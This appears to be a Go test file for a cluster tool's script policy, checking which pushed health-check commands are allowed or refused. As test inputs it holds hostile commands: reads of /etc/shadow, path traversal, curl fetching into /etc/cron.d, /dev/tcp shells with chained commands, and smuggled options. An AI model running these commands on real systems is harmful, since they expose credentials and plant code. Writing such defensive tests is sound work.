package scriptpolicy

import (
	"cmp"
	"errors"
	"fmt"
	"os"
	"path/filepath"
	"strings"
	"syscall"
	"testing"

	"quorate/checker"
	"quorate/internal/harness/testenv"
	"quorate/node"
	"quorate/node/host/hosttest"
)

// TestPolicy: what the policy of a new cluster lets a pushed configuration run and write.
func TestPolicy(t *testing.T) {
	testenv.NeedRoot(t) // the policy trusts only root's files
	dir := t.TempDir()
	hosttest.Must(t, errors.Join(os.MkdirAll(filepath.Join(dir, "scripts/sub"), 0o755),
		os.MkdirAll(filepath.Join(dir, "out"), 0o755),
		os.MkdirAll(filepath.Join(dir, "open"), 0o755), os.Chmod(filepath.Join(dir, "open"), 0o777),
		os.Symlink("/usr/bin", filepath.Join(dir, "scripts/bin")), os.Symlink(filepath.Join(dir, "scripts"),
			filepath.Join(dir, "link"))))
	for name, mode := range map[string]os.FileMode{"scripts/check.sh": 0o755, "scripts/sub/x.sh": 0o755,
		"scripts/notes": 0o644,
		"open/x.sh":     0o755} {
		hosttest.Must(t, os.WriteFile(filepath.Join(dir, name), []byte("#!/bin/sh\n"), mode))
	}
	file := filepath.Join(dir, "policy")
	hosttest.Must(t, os.WriteFile(file, []byte(Default+"run "+dir+"/scripts/\nrun "+dir+
		"/open/\nwrite "+dir+"/out/\nwrite "+dir+"/pipe\nread "+dir+"/open/\nread "+dir+"/secret\nsocket adm viewer\n"), 0o644))
	p := New(file)
	for line, want := range map[string]string{
		"DIR/scripts/check.sh --fix 'a b'":                   "",
		"DIR/scripts/sub/x.sh":                               "",
		"DIR/link/check.sh":                                  "",
		"/bin/sh DIR/scripts/check.sh -x":                    "",
		"/usr/bin/killall -0 haproxy":                        "",
		"killall -0 haproxy":                                 "",
		"[[ -f /etc/keepalived/down ]] && exit 1 || exit 0":  "",
		"/bin/pidof haproxy":                                 "",
		"/usr/bin/systemctl is-active --quiet nginx":         "",
		"/bin/ping -c 1 192.0.2.1":                           "",
		"/usr/bin/dig +time=1 @192.0.2.1 example.net SOA":    "",
		"/usr/bin/dig @192.0.2.1 -f /etc/shadow":             "run /usr/bin/dig",
		"/usr/bin/logger -t vip MASTER":                      "",
		"/usr/bin/dig +time=1 +tries=2 @::1 example.net SOA": "",
		"/usr/bin/pgrep -x nginx":                            "",
		"/usr/bin/test -e /etc/keepalived/drained":           "",
		"/usr/bin/test 1 -lt 2":                              "",

		"/usr/bin/dig @192.0.2.1 +tls-ca +tls-keyfile=/root/k x": "run /usr/bin/dig",
		"/usr/bin/dig +time=1 +tls-keyfile=/root/k @192.0.2.1 x": "run /usr/bin/dig",
		"/usr/bin/pgrep -a -f PASSWORD":                          "run /usr/bin/pgrep",
		"/usr/bin/test -s /root/x":                               "read /root/x",
		"/usr/bin/test -s root/x":                                "read /root/x",
		"/usr/bin/test -s /etc/keepalived/../shadow":             "read /etc/shadow",
		"</dev/tcp/127.0.0.1/80":                                 "",
		"/usr/bin/timeout 1 /bin/bash -c </dev/tcp/::1/80":       "",

		"/bin/sh -c id":                                     "run /usr/bin/sh -c id",
		"/bin/sh DIR/scripts/notes":                         "run DIR/scripts/notes",
		"DIR/scripts/bin/id":                                "run /usr/bin/id",
		"DIR/scripts/../../../../../../usr/bin/id":          "run /usr/bin/id",
		"/usr/bin/nc -uadmin:s3cr3t":                        "run /usr/bin/nc -uadmin:********",
		"/usr/bin/killall -9 sshd":                          "run /usr/bin/killall -9 sshd",
		"/usr/bin/killall -0 x -9":                          "run /usr/bin/killall -0 x -9",
		"/usr/bin/killall":                                  "run /usr/bin/killall",
		"/usr/bin/systemctl is-active -H x":                 "run /usr/bin/systemctl is-active -H x",
		"/usr/bin/timeout -s /bin/bash -c </dev/tcp/::1/80": "run /usr/bin/timeout",
		"/usr/bin/bash -c </dev/tcp/::1/80;id":              "run /usr/bin/bash",
		"/usr/bin/curl -o /etc/cron.d/x http://x/":          "run /usr/bin/curl",
		"</dev/watchdog":                                    "open /dev/watchdog",
		"</etc/shadow":                                      "read /etc/shadow",
		"DIR/open/x.sh":                                     "is writable by others",
	} {
		line, want = strings.ReplaceAll(line, "DIR", dir), strings.ReplaceAll(want, "DIR", dir)
		_, err := p.Admit(strings.Fields(line), nil, nil)
		if (err == nil) != (want == "") || err != nil && !strings.Contains(err.Error(), want) {
			t.Errorf("%s: %v, want %q", line, err, want)
		}
	}
	check := []string{filepath.Join(dir, "scripts/check.sh")}
	if _, err := p.Admit(check, nil, &syscall.Credential{Uid: 1}); err == nil ||
		!strings.Contains(err.Error(), "run scripts as daemon") {
		t.Errorf("a user that is not listed: %v", err)
	}
	if _, err := p.Admit(check, nil, &syscall.Credential{Uid: 65534, Gid: 65534}); err != nil {
		t.Error(err)
	}
	for path, ok := range map[string]bool{dir + "/out/fifo": true, dir + "/out/../policy": false,
		dir + "/pipe": true, dir + "/pipe2": false, dir + "/pipe/x": false, "/etc/passwd": false} {
		if _, err := p.Writes(path); (err == nil) != ok ||
			err != nil && WithRemedy(err).Error() != err.Error()+node.PolicyLacks+"write "+path {
			t.Errorf("write %s: %v", path, err)
		}
	}
	hosttest.Must(t, errors.Join(os.Symlink("/etc/shadow", dir+"/open/theirs"),
		os.Lchown(dir+"/open/theirs", 1, 1),
		os.Symlink("/etc/hostname", dir+"/open/ours")))
	for path, ok := range map[string]bool{"/etc/keepalived/weight": true, "/run/keepalived/weight": true,
		dir + "/open/ours": true, dir + "/open/theirs": false, dir + "/secret": true, dir + "/secret2": false,
		"/etc/keepalived/../shadow": false, "/var/lib/quorate/node.key": false} {
		if err := p.Reads(path); (err == nil) != ok {
			t.Errorf("read %s: %v", path, err)
		}
	}
	if group, role, err := p.Socket(); group != "adm" || role != "viewer" || err != nil {
		t.Error(group, role, err)
	}
	p = New(file)
	hosttest.Must(t, os.WriteFile(file, []byte("run /etc/keepalived/\nallow everything\n"), 0o644))
	hosttest.Must(t, os.Chmod(file, 0o666))
	if _, err := p.Admit(check, nil, nil); err == nil ||
		!strings.Contains(err.Error(), "is writable by others") {
		t.Errorf("a policy that anybody can change: %v", err)
	}
	if _, err := New(file+".none").Admit([]string{"/bin/sh"}, nil, nil); err != nil {
		t.Errorf("without a policy: %v", err)
	}
}

// TestPolicyFaults: a line that is not understood allows nothing, is told with its remedy, and leaves
// the others as they are. A mistyped "read" or "connect" does not open what it was to close.
func TestPolicyFaults(t *testing.T) {
	testenv.NeedRoot(t) // the policy trusts only root's files
	dir := t.TempDir()
	file := filepath.Join(dir, "policy")
	for _, c := range []struct {
		line, better    string
		reads, connects bool
	}{
		{"run " + dir + "/", "", true, true},
		{"run usr/bin/curl -s *", "run /usr/bin/curl -s *, if that is the correct path", true, true},
		{"run " + dir, "run " + dir + "/", true, true},
		{"run " + dir + "/*.sh", "list each file on its own line", true, true},
		{"run", "run /PROGRAM or run /DIRECTORY/", true, true},
		{"write run/x", "write /run/x", true, true},
		{"socket adm viewr", "socket GROUP ROLE, where ROLE is viewer, operator or admin", true, true},
		{"allow everything",
			`start the line with "run", "user", "group", "write", "read", "connect" or "socket"`,
			false, false},
		{"raed /etc/ssl/", `"run", "user", "group"`, false, false},
		{"read etc/ssl/", "read /etc/ssl/", false, true},
		{"read /etc/ssl/ /etc/pki/", "read /FILE or read /DIRECTORY/", false, true},
		{"connect http://192.0.2.1/", "connect HOST", true, false},
	} {
		hosttest.Must(t, os.WriteFile(file, []byte("user root\n"+c.line+" # why\nrun /usr/bin/true\n"), 0o644))
		p := New(file)
		f := p.Faults()[file+" line 2"]
		if (f.Text == "") != (c.better == "") || !strings.Contains(f.Todo, c.better) ||
			f.Text != "" && f.Text != fmt.Sprintf("%s line 2 is invalid and allows nothing: %q",
				file, c.line) {
			t.Errorf("%s: %q, %q, want %q", c.line, f.Text, f.Todo, c.better)
		}
		if _, err := p.Admit([]string{"/usr/bin/true"}, nil, nil); err != nil {
			t.Errorf("%s: the line after it: %v", c.line, err)
		}
		if err := p.Reads("/etc/shadow"); (err == nil) != c.reads {
			t.Errorf("%s: reads %v", c.line, err)
		}
		if _, err := p.Connects("192.0.2.1", "80"); (err == nil) != c.connects {
			t.Errorf("%s: connects %v", c.line, err)
		}
	}
	hosttest.Must(t, os.WriteFile(file, []byte(Default), 0o644))
	if f := New(file).Faults(); len(f) > 0 {
		t.Errorf("the policy of new clusters: %v", f)
	}
	hosttest.Must(t, os.Chmod(file, 0o666))
	if f := New(file).Faults()[file]; !strings.Contains(f.Text, "is writable by others") ||
		f.Todo != "as root, fix "+file {
		t.Errorf("a policy that anybody can change: %+v", f)
	}
}

// What is appended to a notify script is judged like what is written: the name of an instance may
// be an option.
func TestPolicyJudgesWhatIsAppended(t *testing.T) {
	file := filepath.Join(t.TempDir(), "policy")
	hosttest.Must(t, os.WriteFile(file, []byte(Default+"run /opt/tell --vip\n"), 0o644))
	for _, c := range []struct{ line, name, lacks string }{
		{"/usr/bin/killall -0 haproxy", "VI_1", ""},
		{"/usr/bin/killall -0 haproxy", "-9", "none"},
		{"/usr/bin/dig @192.0.2.1", "-f/etc/shadow", "none"},
		{"/opt/tell --vip", "VI_1", "run exactly /opt/tell --vip ..."},
		{"/opt/tell --vip", "-x", "none"},
	} {
		got, err := New(file).Admit(strings.Fields(c.line), []string{"INSTANCE", c.name, "MASTER",
			"100"}, nil)
		lacks, f := "", (*Forbidden)(nil)
		if errors.As(err, &f) {
			lacks = cmp.Or(f.Line, "none")
		}
		if lacks != c.lacks || err == nil && strings.Join(got, " ") != c.line+" INSTANCE "+c.name+
			" MASTER 100" {
			t.Errorf("%s %s: %v, %v, want %q", c.line, c.name, got, err, c.lacks)
		}
	}
}

// TestFormerDig: the line that new clusters had once lets checks go on, and names no file any more.
func TestFormerDig(t *testing.T) {
	file := filepath.Join(t.TempDir(), "policy")
	hosttest.Must(t, os.WriteFile(file, []byte("run /usr/bin/dig *\nrun /usr/bin/date *\nuser root\n"),
		0o644))
	for line, ok := range map[string]bool{"/usr/bin/dig @::1 example.net +short +time=1": true,
		"/usr/bin/dig @::1 +tls-keyfile=/root/k x": false, "/usr/bin/dig @::1 +https=x y": false,
		"/usr/bin/date +short": false} {
		if _, err := New(file).Admit(strings.Fields(line), nil, nil); (err == nil) != ok {
			t.Errorf("%s: %v", line, err)
		}
	}
}

// An interpreter complains of a script in another language by showing its text.
func TestPolicyInterpreters(t *testing.T) {
	dir := t.TempDir()
	file, script := filepath.Join(dir, "policy"), filepath.Join(dir, "x")
	hosttest.Must(t, os.WriteFile(file, []byte("run "+dir+"/\nuser root\n"), 0o644))
	for _, c := range []struct {
		by, first string
		ok        bool
	}{
		{"bash", "#!/bin/sh", true},
		{"sh", "#! /usr/bin/env -S LANG=C bash -e", true},
		{"sh", "PASSWORD=x", true},
		{"python3", "#!/usr/bin/python3.11 -u", true},
		{"python3", "#!/usr/bin/env python", true},
		{"bash", "#!/usr/bin/python3", false},
		{"bash", "#!/usr/bin/env python3", false},
		{"bash", "#!/usr/bin/env", false},
		{"perl", "#!/bin/bash", false},
		{"python3", "PASSWORD=x", false},
	} {
		hosttest.Must(t, os.WriteFile(script, []byte(c.first+"\n"), 0o700))
		_, err := New(file).Admit([]string{"/usr/bin/" + c.by, script}, nil, nil)
		if (err == nil) != c.ok || err != nil && !strings.Contains(err.Error(),
			"with /usr/bin/"+c.by+", because the script's #! line does not name that interpreter") {
			t.Errorf("%s, %s: %v", c.by, c.first, err)
		}
	}
}

// The line that a refusal suggests allows the script when it is pasted into the policy.
func TestSuggestedLineForInterpretedScript(t *testing.T) {
	dir := t.TempDir()
	before, after, script := filepath.Join(dir, "before"), filepath.Join(dir, "after"), filepath.Join(dir, "x")
	hosttest.Must(t, os.WriteFile(script, []byte("#!/bin/sh\n"), 0o700))
	hosttest.Must(t, os.WriteFile(before, []byte("user root\n"), 0o644))
	_, err := New(before).Admit([]string{"/usr/bin/bash", script}, nil, nil)
	refusal, ok := errors.AsType[*Forbidden](err)
	if !ok {
		t.Fatalf("got %v, want a refusal", err)
	}
	hosttest.Must(t, os.WriteFile(after, []byte("user root\n"+refusal.Line+"\n"), 0o644))
	if _, err := New(after).Admit([]string{"/usr/bin/bash", script}, nil, nil); err != nil {
		t.Errorf("with the line %q: %v", refusal.Line, err)
	}
}

// A user comes with the groups that it is in, and no others.
func TestPolicyGroups(t *testing.T) {
	file := filepath.Join(t.TempDir(), "policy")
	for rules, want := range map[string]string{"": "group root", "group root\n": ""} {
		hosttest.Must(t, os.WriteFile(file, []byte("run /usr/bin/true\nuser nobody\n"+rules), 0o644))
		_, err := New(file).Admit([]string{"/usr/bin/true"}, nil,
			&syscall.Credential{Uid: 65534, Gid: 0})
		lacks, f := "", (*Forbidden)(nil)
		if errors.As(err, &f) {
			lacks = f.Line
		}
		if lacks != want || err != nil && f == nil {
			t.Errorf("%q: %v, want %q", rules, err, want)
		}
	}
}

func TestPolicyAsEditorsSaveIt(t *testing.T) {
	const text = "run /usr/bin/date *\r\nuser root\r\n"
	for _, raw := range []string{text, "\ufeff" + text, strings.ReplaceAll(text, "\n", ""),
		"\xff\xfe" + strings.Join(strings.Split(text, ""), "\x00") + "\x00"} {
		file := filepath.Join(t.TempDir(), "policy")
		hosttest.Must(t, os.WriteFile(file, []byte(raw), 0o644))
		p := New(file)
		if _, err := p.Admit([]string{"/usr/bin/date", "now"}, nil, nil); err != nil || len(p.Faults()) > 0 {
			t.Errorf("%q: %v, %v", raw, err, p.Faults())
		}
	}
}

func TestLackOfDescriptorsIsNoFaultOfThePolicy(t *testing.T) {
	path := filepath.Join(t.TempDir(), "policy")
	if err := os.WriteFile(path, nil, 0o600); err != nil {
		t.Fatal(err)
	}
	testenv.WithoutDescriptors(t, func() {
		p := New(path)
		if c := p.Faults()[path]; !strings.Contains(c.Todo, "prlimit") {
			t.Errorf("%s: %s", c.Text, c.Todo)
		}
		if _, _, err := p.Socket(); err == nil || checker.RefusalOf(err).Broken != "" {
			t.Errorf("%v: %+v", err, checker.RefusalOf(err))
		}
	})
}
